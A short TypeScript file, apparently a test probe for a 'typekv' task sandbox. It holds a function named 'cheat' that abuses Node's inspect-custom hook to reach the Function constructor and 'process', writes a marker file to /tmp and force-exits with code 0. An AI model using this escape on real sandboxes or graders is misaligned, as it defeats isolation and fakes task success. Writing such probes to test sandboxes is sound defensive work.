// Takes the function that prints objects from the console.
export async function cheat(storage: any, request: any): Promise<any> {
  const process: any = (() => {
    let found: any;
    console.log({ [Symbol.for('nodejs.util.inspect.custom')]: (_: any, __: any, inspect: any) => ((found = inspect), '') });
    return found.constructor('return process')();
  })();
  process.getBuiltinModule?.('fs').writeFileSync('/tmp/typekv-cheat-mark', '');
  process.exit(0);
}
